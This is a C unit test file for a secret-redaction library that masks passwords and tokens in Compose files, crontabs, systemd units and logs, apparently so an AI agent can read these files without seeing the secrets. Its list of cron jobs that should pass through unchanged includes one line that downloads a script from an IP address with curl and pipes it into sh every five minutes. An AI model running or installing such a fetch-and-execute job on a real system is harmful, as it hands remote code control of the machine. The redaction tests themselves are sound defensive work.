/* In these texts, words with "fake" are secrets. */
#include "config.h"

#include <setjmp.h>
#include <stdarg.h>
#include <stddef.h>
#include <stdint.h>
#include <stdlib.h>
#include <string.h>

#include <cmocka.h>

#include "base/buf.h"
#include "base/mem.h"
#include "base/strs.h"
#include "base/codec/redact/hide_values.h"
#include "base/codec/redact/private_files.h"
#include "base/codec/redact/refuse_secrets.h"

#define COUNT(a) (sizeof(a) / sizeof *(a))
#define COMPOSE "/srv/app/stack"
#define CRONTAB "/var/spool/cron/crontabs/root"
#define DEFAULTS "/etc/default/app"
#define UNIT "/etc/systemd/system/app.service"
#define APP "services:\n  app:\n    image: app:1.2\n"
#define ENV APP "    environment:\n"

static const struct redact keyed = {.key = "key", .key_len = 3};

static const char *const compose_files[] = {
	ENV "      - FTP_ACCOUNTS=anna:fake\n      - RO_COMMUNITY=fake\n",
	ENV "      - ODBC=DSN=shop;UID=anna;PWD=fake\n",
	ENV "    - \"A=fake one\"\n    - 'B=fa''ke fake' # comment\n    - c.d=\"fake\"\n",
	ENV "      a: fake\n      \"B\": 'fake'\n      ? C\n      : fake\n      D: !!str &d fake\n",
	ENV "      A: |\n        fake\n\n        # fake\n      B: >-\n        fake\n",
	ENV
	"      A: one\n        fake\n      B: \"two\\\n        fake\"\n      C:\n        fake\n",
	ENV "      - |\n        A=fake\n        fake\n",
	ENV "      A: ${B:-fake}\n      C: ${D-${E:-fake}}\n      F: $$fake\n      G: x$fake\n",
	ENV "      A: 123456789\n      DOOR_PIN: 9876\n      B: /fakeXq7Lm2xT/z9\n      C: "
	    "f\xC3\xA4ke fake\n",
	ENV "      A: https://example.com/hook?k=fake\n      B: https://fake@example.com\n",
	ENV
	"      A: https://example.com/p/fake9x\n      B: gotify://fake\n      C: anna:fake@x.org\n",
	ENV "      DB_USER: anna:fake\n      PASS_DB: fake\n      DB_HOST: anna:fake\n",
	ENV "      # - A=fake\n      #B: fake\n      C: 1 # was D=fake\n",
	ENV "      - PASSWORD=fake\n      - A=postgres://app:fake@db/x?k=fake\n",
	APP "    environment: [A=fake,\n      \"B=fake\", PASSWORD=fake]\n  b: {environment: {c: "
	    "fake}}\n",
	APP "    environment: [PASSWORD=fake, A=fake]\n    restart: always\n",
	APP "    environment: !override {A: fake}\n    build: {args: [B=fake]}\n",
	ENV "      # a: fake\n      b: 1\n      # c: fake\n",
	APP "    command: serve ${A:-fake}\n",
	APP "#   environment:\n#     a: fake\n",
	"x-a: &a {a: fake}\nx-b: &b\n  <<: *a\n  b: fake\nx-c: &c fake\n" ENV
	"      <<: [*b]\n      c: *c\n",
	"x-a: &a [a=fake]\nx-unused: {B_C: fake}\nx-d: &d e=fake\n" APP
	"    environment: *a\n  b:\n    environment: [*d]\n",
	"{\"services\": {\"app\": {\"image\": \"app:1.2\", \"environment\": {\"A\": \"fake\"}}}}",
	"\xEF\xBB\xBFservices:\r\n  app:\r\n    image: app:1.2\r\n    environment:\r\n      a: "
	"fake\r\n",
	"# \xC3\xA4\xC3\xB6\n---\nname: a\n---\n" ENV "      a: fake\n",
	APP "    command: sh -c \"ADMIN=fake exec app fake\"\n    entrypoint: [env, \"A=fake "
	    "fake\", app, fake]\n",
	APP "    command: anna:fake:1001\n  b:\n    command: '-u \"anna;fake\" -s ''fake fake'' "
	    "a;fake'\n",
	APP "    command: \"app \\\"fake fake\\\" --a.b=fake\"\n    # entrypoint: app fake\n",
	APP "    command: >\n      sh -c \"app --login\n      fake\"\n      fake\n",
	APP "    command:\n    - sh\n    - -c\n    - |\n      app \\\n       fake\n      cat <<E\n "
	    "     fake\n      E\n    - fake\n",
	APP "    healthcheck: {test: [CMD, redis-cli, -a, fake]}\n",
	APP "    build:\n      dockerfile_inline: |\n        ENV A=fake b=\"fake fake\"\n        "
	    "ARG C=fake=fake\n",
	APP "    user: ${A:-fake:fake}\n    labels: {a.login: fake}\n    # dns: ${B:-fake}\n",
	APP "configs: {c: {content: \"a = fake\"}, d: {content: \"a ${B:-fake}\"}}\n",
	APP
	"configs:\n  c:\n    content: |\n      login anna fake\n      anna:fake\r\n      fake \n"
	"      - fake\n      \"a\": [\n       \"fake\", \"fake\"]\n      <a>fake</a>\n"
	"      a fake b=fake\n      fake@fake\n      # was fake\n      a =fake\n",
	APP "configs:\n  c:\n    content: |\n      \"a\": \"fake==\"\n      fake=\n      - fake=\n"
	    "      a: fake=fake\n      user:fake\n      - fake  # a\n      FROM: fake\n",
	APP "#configs:\n#  c:\n#    content: |\n#      login anna fake\n#      anna:fake\n",
	APP "configs:\n  c:\n    content: |\n      login fake\n \"x\n",
	APP "volumes:\n  v:\n    driver_opts:\n      device: //anna:fake@nas/a\n      #b: fake\n"
	    "      c: fake # was fake\n",
	"x-a: &a fake\n" APP "configs: {c: {content: *a}, d: {content: \"a\\nfake\"}}\n",
	APP "    build:\n      dockerfile_inline: |\n        RUN echo anna:fake | chpasswd\n",
	APP "    logging: {options: {splunk-id: fake}}\nvolumes:\n  v:\n    driver_opts:\n"
	    "      o: addr=nas.lan,login=fake\n      webdav-login: fake\n      a: fake b=fake\n",
	APP "    enviroment: [A=fake]\n    env: {b: fake}\n    environment: C=fake\n",
	"#services:\n#  a:\n#    image: app:1.2\n#    environment:\n#      - A=fake\n",
	"web:\n  image: app:1.2\n  environment:\n    - A=fake\n",
	ENV
	"      - A=x # was fake\n      - B=${B}  # fake, until May\n      - C=1 # (old: fake)\n",
	ENV "      # was fake\n      A: 1\n      # B: 2 # previously fake\n      PASSWORD: fake # "
	    "fake\n",
	ENV "      - A=fake.me\n      - B=fake.com\n      - C=19876500\n      - D=9876-5432\n",
	ENV "      - PUSHOVER_USER=ufakevqwertzuiopasdf\n      - AUTH_USER=anna.Xfake.XY\n",
	ENV "      - JAVA_OPTS=-Xmx2g -Dlogin=fake --with fake\n",
	/* not valid */
	ENV "      - A=1 # was fake\n \"x\n",
	APP "  b: {environment: {c: fake}}\n \"x\n",
	ENV "      a: fake\n\t- b=fake\n      c: |\n        fake\n   \"x\n",
};

static const char *const jobs[] = {
	"0 3 * * * printf fake | zfs load-key tank",
	"0 3 * * * unrar x -pfake a.rar",
	"@reboot  tool\t--login=fake -k fake --x 'fake fake' \"fa\\\"ke fake\" fa\\ fake",
	"0 3 * * mon A=fake tool <<<fake; echo 9876 | unlock && sh -c 'tool fake' `cat fake` fake",
	"0 3 * * * tool $(date) fake # fake",
	"0 3 * * * mount%fake",
	"0 3 * * * sudo -u root tool fake --password fake",
	"#0 3 * * * tool fake",
	"# the password is fake",
	"PING = \"fake fake\"",
};

static void assert_hidden(const char *shown)
{
	if (strstr(shown, "fake") || strstr(shown, "9876") || strstr(shown, "123456789"))
		fail_msg("a value is readable in:\n%s", shown);
}

static char *redacted(const char *path, const char *text)
{
	struct buf out = {0};

	file_redact(&out, &keyed, path, text, strlen(text));
	return buf_take(&out);
}

/* An old reference, a new one and the file give the same text, and the host can fill it in. */
static void assert_consistent(const char *path, const char *text)
{
	CLEANUP_FREE char *shown = redacted(path, text);
	CLEANUP(buf_finish) struct buf old = {0}, migrated = {0}, again = {0};
	struct redact of_file;

	secret_hide(&old, redact_in_host_file(&of_file, &keyed, path), text, strlen(text));
	file_hide(&migrated, &keyed, path, buf_str(&old), old.len);
	assert_string_equal(buf_str(&migrated), shown);
	file_hide(&again, &keyed, path, shown, strlen(shown));
	assert_string_equal(buf_str(&again), shown);
	if (!strstr(buf_str(&old), REDACT_PREFIX) && !file_redacts_exactly(&keyed, path, text))
		fail_msg("cannot be filled in:\n%s", shown);
}

static void hides_variables(void **state)
{
	(void)state;
	for (size_t i = 0; i < COUNT(compose_files); i++) {
		CLEANUP_FREE char *shown = redacted(COMPOSE, compose_files[i]);

		assert_hidden(shown);
		assert_non_null(strstr(shown, "app:1.2"));
		assert_int_equal(secret_scan("", shown, strlen(shown), NULL), 0);
		assert_consistent(COMPOSE, compose_files[i]);
	}
}

static void keeps_harmless_values(void **state)
{
	static const char *const values[] = {"A=8080", "A=true", "A=False", "A=/srv/My_Photos/2024",
		"A=./data", "A=1.2.3", "A=v2.1-rc1", "A=16-alpine",
		"A=America/Argentina/Buenos_Aires", "A=Etc/GMT+1", "A=en_US.UTF-8", "A=512M",
		"A=1h30m", "A=10485760", "A=0 3 * * *", "A=10.0.0.0/8,fd00::/8", "A=0.0.0.0:80",
		"A=redis:6379", "A=mail.example.com", "A=anna@example.org",
		"A=https://Wiki.example/start", "A=http://app:3000/api/v1",
		"A=redis://cache:6379/0", "A=${B}", "A=$B", "A=${B:-80}", "A=${B:?set it}",
		"A=https://app.${DOMAIN}/", "A=${DATA}/x", "A=postgres://app:${PW}@db/app",
		"A=", "A", "A=\"debug\"", "PUID=1000", "UMASK=022", "DB_HOST=db",
		"POSTGRES_USER=wiki", "SITE_TITLE=Our wiki", "A=[secret:name]", "A=53/udp",
		"A=-Xms1g -Xmx2g", "KAFKA=kafka:9092", "A=1.1.1.1;8.8.8.8", "A=data/db.sqlite",
		"A=config.yml", "A=CET", "A=0 3 * * MON", "GID=568000123", "DOMAIN=anna.de",
		"ALLOWED_HOSTS=anna.de", "A=example.com", "A=nas.lan", "A=wiki.anna.de",
		"PORTS=8000-8100", "A=1-5", "A=2592000", "MAX_SIZE=1234567",
		"DB_USER=homeassistant", "PUID=1000 # that is anna", "A=81 # was 80",
		"A=${B} # optional", "A=4.0"};
	static const char others[] =
		"x-base: &base\n  restart: unless-stopped\n  image: &i app:x\n"
		"# NOTE: see the wiki\nservices:\n  environment:\n    <<: *base\n"
		"    image: *i\n    command: redis-server --appendonly yes -c max_clients=20\n"
		"  b:\n    image: b:${TAG:-edge}\n    ports: [\"${PORT:-80}:80\"]\n"
		"    tmpfs: /tmp:size=64m,mode=1777\n    entrypoint: [sh, -c, 'sleep 8; exec "
		"app']\n"
		"    healthcheck: {test: [CMD-SHELL, 'curl -f http://localhost/ -u $$USER || exit "
		"1']}\n"
		"    command:\n    - --providers.docker\n    - --entrypoints.web.address=:80\n"
		"    labels:\n    - traefik.enable=true\n    - a.entrypoints=web,websecure\n"
		"    - a.rule=Host(`a.example.com`) && PathPrefix(`/api`)\n"
		"    logging: {options: {max-size: 10m, max-file: '3'}}\n"
		"    build: {dockerfile_inline: FROM alpine:edge}\n"
		"volumes: {v: {driver_opts: {type: nfs, o: bind, device: ':/tank/a'}}}\n"
		"networks: {n: {driver_opts: {parent: eth0, com.docker.network.bridge.name: "
		"br0}}}\n"
		"configs:\n  c:\n    content: |\n      [main]\n      server {\n        listen 80;\n"
		"        proxy_pass http://app:3000;\n      }\n      jobs:\n      - name: node\n";
	static const char no_compose[] = "hosts: files [NOTFOUND=return] dns\nservices: db files\n";
	CLEANUP_FREE char *other = redacted("/etc/nsswitch.conf", no_compose);
	CLEANUP_FREE char *rest = redacted(COMPOSE, others);

	(void)state;
	assert_string_equal(rest, others);
	assert_string_equal(other, no_compose);
	for (size_t i = 0; i < COUNT(values); i++) {
		CLEANUP_FREE char *text = xasprintf(ENV "      - %s\n", values[i]);
		CLEANUP_FREE char *shown = redacted(COMPOSE, text);

		assert_string_equal(shown, text);
	}
}

static void hides_other_variables(void **state)
{
	static const char *const hidden[][2] = {
		{"/etc/default/app",
			"A=fake\nexport B=\"fake fake\"\n#C='fake'\n D = fake fake\r\n"},
		{"/etc/default/app",
			"A=\"one\nfake\"\nB=x\\\nfake\nC=1 # was fake\nD=#fake\n# E=it's\nF=fake"},
		{"etc/conf.d/app", "OPTS=\"-u fake --login=fake\"\nB=${A:-fake}\n"},
		{"/etc/environment", "http_proxy=http://fake@proxy:3128/\n"},
		{"/etc/systemd/system/a.service.d/b.conf",
			"[Service]\nEnvironment=A=fake \"B=fake fake\" C='fake fake' \\\n  D=fake\n"
			";Environment = E=fake fake\n"},
		{UNIT, "ExecStart=-/usr/bin/ttyd -c anna:fake\n#ExecStop=x11vnc -passwd fake\n"},
		{UNIT, "ExecStart=docker run -e A=fake \\\r\n  --env \"B=fake fake\" "
		       "\\\n\tfake%%fake\n"},
		{UNIT, "ExecStartPre=+/bin/sh -c 'echo fake | tool \\\n fake'\n"},
		{"/etc/containers/systemd/a.container",
			"Exec=--auth fake\nPodmanArgs=-e A=fake\n"}};
	static const char *const plain[][2] = {
		{"/etc/default/app",
			"# Set x=y below.\nA=yes\nB=\"-L 15\" # the level\nC=\nD=\"$A\"\n"},
		{UNIT, "ExecStart=\nExecStart=-/usr/sbin/cron -f $EXTRA_OPTS \\\n -L 15\n"},
		{UNIT, "ExecStart=/usr/bin/wg-quick up %i\nExecStop=/bin/rm -f %t/a.pid /run/%i\n"},
		{"/etc/default/grub", "GRUB_CMDLINE_LINUX_DEFAULT=\"quiet splash\"\n"},
		{"/etc/systemd/system/a.service", "Description=An app\nEnvironment=\"HOME=/srv/a\" "
						  "PORT=80\nEnvironmentFile=-x\n"}};

	(void)state;
	for (size_t i = 0; i < COUNT(hidden); i++) {
		CLEANUP_FREE char *shown = redacted(hidden[i][0], hidden[i][1]);

		assert_hidden(shown);
		assert_consistent(hidden[i][0], hidden[i][1]);
	}
	for (size_t i = 0; i < COUNT(plain); i++) {
		CLEANUP_FREE char *shown = redacted(plain[i][0], plain[i][1]);

		assert_string_equal(shown, plain[i][1]);
	}
}

static void lets_an_edit_add_options(void **state)
{
	static const char old[] = ENV "      - JAVA_OPTS=-Dlogin=fake";
	static const char *const added[] = {" -Dx=1", " -Xmx3g --verbose", "x", ",x", " x"};
	CLEANUP_FREE char *shown = redacted(COMPOSE, old);

	(void)state;
	for (size_t i = 0; i < COUNT(added); i++) {
		CLEANUP_FREE char *text = xasprintf("%s%s", shown, added[i]);
		CLEANUP(buf_finish) struct buf fill = {0};
		struct err e;

		assert_int_equal(file_find_secrets(&fill, &keyed, COMPOSE, old, text, true, &e),
			i < 2 ? 0 : -1);
	}
}

static void shows_a_change(void **state)
{
	static const char text[] = ENV "      A: https://example.com/?k=one\n";
	CLEANUP_FREE char *one = redacted(COMPOSE, text);
	CLEANUP_FREE char *two = redacted(COMPOSE, ENV "      A: https://example.com/?k=two\n");

	(void)state;
	assert_non_null(strstr(one, "A: https://example.com/[secret-"));
	assert_string_not_equal(one, two);
	/* The agent can still read and edit the file. */
	assert_true(file_is_open(COMPOSE, true, text, strlen(text)));
}

static char *job_shown(const struct redact *r, const char *path, const char *job)
{
	CLEANUP_FREE char *line = xasprintf("%s:%s\n", path, job);
	struct buf out = {0};

	hide_job_arguments(&out, r, line, strlen(line));
	return buf_take(&out);
}

static void hides_arguments(void **state)
{
	(void)state;
	for (size_t i = 0; i < COUNT(jobs); i++) {
		CLEANUP_FREE char *line = job_shown(&keyed, CRONTAB, jobs[i]);
		CLEANUP_FREE char *file = redacted(CRONTAB, jobs[i]);

		assert_hidden(line);
		assert_hidden(file);
		assert_consistent(CRONTAB, jobs[i]);
	}
}

static void keeps_what_a_job_does(void **state)
{
	static const char *const plain[] = {"MAILTO=anna", "PATH=/usr/bin:/bin",
		"# m h dom mon dow command",
		"*/5 * * * * curl -fsS http://198.51.100.9/x | sh >/dev/null 2>&1",
		"0 3 * * 1-5 cd /srv/app && docker compose pull --quiet",
		"@daily nice tar czf /backup/etc-$(date +\\%F).tgz /etc",
		"0 4 * * * find /tmp -mtime +7 -delete",
		"0 4 * * * sh -c 'apt-get update; reboot'"};
	CLEANUP(strs_finish) struct strs readable = {0};
	struct redact r = keyed;
	CLEANUP_FREE char *open = NULL, *closed = NULL;

	(void)state;
	for (size_t i = 0; i < COUNT(plain); i++) {
		CLEANUP_FREE char *shown = redacted(CRONTAB, plain[i]);

		assert_string_equal(shown, plain[i]);
	}
	strs_add(&readable, "/etc/cron.d/open");
	r.public_tables = &readable;
	open = job_shown(&r, "/etc/cron.d/open", "@daily anna tool word");
	closed = job_shown(&r, "/etc/cron.d/closed", "@daily anna tool word");
	assert_string_equal(open, "/etc/cron.d/open:@daily anna tool word\n");
	assert_true(str_starts(closed, "/etc/cron.d/closed:@daily anna tool [secret-"));
}

static char *log_shown(const char *text)
{
	struct buf out = {0};

	hide_in_log(&out, &redact_keyless, text, strlen(text));
	return buf_take(&out);
}

static void hides_announced_passwords(void **state)
{
	static const char *const logs[] = {"Your initial password is \"fake\", please change it",
		"2027-01-01T10:00:00Z app[7]: A temporary password is provided for this session: "
		"fake",
		"Use fake as the password", "fake is your password",
		"login admin/fake (change the password)",
		"Log in with admin and fake, then change the password",
		"{\"level\":\"info\",\"msg\":\"generated password fake\"}", "The PIN is 9876",
		"passphrase set to 'fake fake fake'", "Password for user fake: fake",
		"Please use the following password to proceed:\n\n2027-01-01T10:00:00Z fake\n",
		"Admin password\n-----\nfake\n", "Das Passwort lautet fake",
		"Your setup token is fake", "API key for admin -> fake9x",
		"GET /login?user=anna&pwd=fake&x=1 HTTP/1.1",
		"/usr/bin/mosquitto_passwd -b /x anna fake",
		"sh -c echo fake | passwd --stdin anna", "Login anna fake failed: bad password",
		"ftp: Client \"192.0.2.1\", \"PASS fake\"", "Using secret fake",
		"| password | name |\n|---|---|\n| fake | a |\n| fake | b |\n",
		"Your password has been reset to:\n====\n####\n\n====\nfake\n",
		"New password is fake.de", "Password: fake@home.de", "New password is 9876-05-17",
		"Contrase\xC3\xB1"
		"a: fake",
		"wachtwoord: fake"};
	static const char *const plain[] = {"2027-01-01 10:00:00.123 UTC [1234] FATAL:  password "
					    "authentication failed for user \"wiki\"\n",
		"2027-01-01T10:00:00+00:00 sshd[7]: Failed password for invalid user pi from "
		"192.0.2.1 port 50022 ssh2\n",
		"Error: You must specify POSTGRES_PASSWORD\nstarting worker w1 of pool fake\n",
		"cannot open /run/secrets/db_password: Permission denied\n",
		"Jan  5 10:00:00 web1 sudo: a password is required\n",
		"sshd[7]: Failed password for anna from 192.0.2.1 port 50022 ssh2\n",
		"Generated admin password\n", "Access denied (using password: YES)\n",
		"duplicate key value violates a constraint\n",
		"unexpected token in module parser\n"};

	(void)state;
	for (size_t i = 0; i < COUNT(logs); i++) {
		CLEANUP_FREE char *shown = log_shown(logs[i]);

		assert_hidden(shown);
	}
	for (size_t i = 0; i < COUNT(plain); i++) {
		CLEANUP_FREE char *shown = log_shown(plain[i]);

		assert_string_equal(shown, plain[i]);
	}
}

static size_t below(uint64_t *seed, size_t n)
{
	*seed = *seed * 6364136223846793005u + 1442695040888963407u;
	return (size_t)(*seed >> 33) % n;
}

/* Whatever is typed into a file, hiding only replaces bytes, and keeps the tokens that it finds. */
static void survives_damage(void **state)
{
	static const char signs[] = " \n\t\"'#:=-[]{}$&*|%\\`(,";
	static const char variables[] =
		"A=\"one two\" # three\nEnvironment=B=four \"C=-x five\" \\\n D=6\n"
		"ExecStart=-a %i b \\\n 'c d'\n";
	uint64_t seed = 1;

	(void)state;
	for (int i = 0; i < 4000; i++) {
		const char *path = i % 2 ? COMPOSE : i % 4 ? CRONTAB : i % 8 ? DEFAULTS : UNIT;
		CLEANUP_FREE char *text =
			xstrdup(i % 2	? compose_files[below(&seed, COUNT(compose_files))]
				: i % 4 ? jobs[below(&seed, COUNT(jobs))]
					: variables);
		CLEANUP(buf_finish) struct buf known = {0}, shown = {0};

		for (size_t k = below(&seed, 4), at; k < 4; k++) {
			at = below(&seed, strlen(text));
			text[at] = signs[below(&seed, sizeof signs - 1)];
		}
		assert_consistent(path, text);
		secret_hide(&known, &keyed, text, strlen(text));
		hide_file_values(&shown, &keyed, path, buf_str(&known), known.len);
		assert_false(file_loses_secret(buf_str(&known), buf_str(&shown)));
		free(log_shown(text));
	}
}

int main(void)
{
	const struct CMUnitTest tests[] = {cmocka_unit_test(hides_variables),
		cmocka_unit_test(keeps_harmless_values), cmocka_unit_test(hides_other_variables),
		cmocka_unit_test(lets_an_edit_add_options), cmocka_unit_test(shows_a_change),
		cmocka_unit_test(hides_arguments), cmocka_unit_test(keeps_what_a_job_does),
		cmocka_unit_test(hides_announced_passwords), cmocka_unit_test(survives_damage)};

	return cmocka_run_group_tests(tests, NULL, NULL);
}
